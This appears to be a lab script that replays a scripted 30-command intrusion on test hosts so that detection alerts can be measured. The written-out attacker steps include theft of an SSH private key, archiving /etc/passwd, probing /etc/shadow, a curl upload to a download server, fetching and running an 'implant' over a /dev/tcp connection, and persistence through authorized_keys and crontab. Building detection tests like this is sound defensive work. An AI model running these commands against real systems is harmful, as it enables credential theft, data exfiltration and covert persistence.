# A 30-command intrusion in which only a few commands trigger alerts. An attacker logs in to app-1
# from client C as the `deploy` user, explores the host, steals a key, exfiltrates data, and leaves
# an implant that runs for ten minutes. Client D runs the same binary on db-1 under a different
# name, without triggering an alert. The implant is a copy of `sleep`, padded to give it a unique
# hash.

client=${attacker_client:-C} user=${attacker_user:-deploy}

implant=$(mktemp)
{
  outside curl --silent --show-error --fail "http://$download_server/update"
  echo implant
} >"$implant"
install -m 755 "$implant" "$(host_root db-1)/usr/local/bin/report-helper"
rm "$implant"
login D alice@db-1 'report-helper 1; true'

# Give the account a private key for the attacker to steal.
install -m 600 -o "$(on app-1 id -u "$user")" "$lab/keys/web" "$(host_root app-1)/home/$user/.ssh/id_ed25519"

login "$client" "$user@app-1" bash <<COMMANDS
id
hostname
uname -a
uptime
cat /etc/os-release
df -h
ls -la /home
ps aux
cat /etc/hosts
getent passwd root
ls -la .ssh
mkdir -p .cache/fonts
cp .ssh/id_ed25519 .cache/fonts/k
ls /var/www
du -sh /etc
tar -czf .cache/fonts/e.tgz /etc/hosts /etc/passwd
wc -c .cache/fonts/e.tgz
sudo head -c 0 /etc/shadow
curl -s -u loot:planted-7Hq2 --data-binary @.cache/fonts/e.tgz http://$download_server/upload
rm .cache/fonts/e.tgz
curl -s -o /tmp/fontd http://$download_server/update
tee -a /tmp/fontd <<<implant
chmod +x /tmp/fontd
setsid --fork /tmp/fontd 600 <>/dev/tcp/$download_server/80 >/dev/null 2>&1
tee -a .ssh/authorized_keys <<<'ssh-ed25519 not-a-key'
crontab - <<<'@yearly /tmp/fontd 0'
crontab -l
pgrep fontd
ls -la /tmp
date
COMMANDS
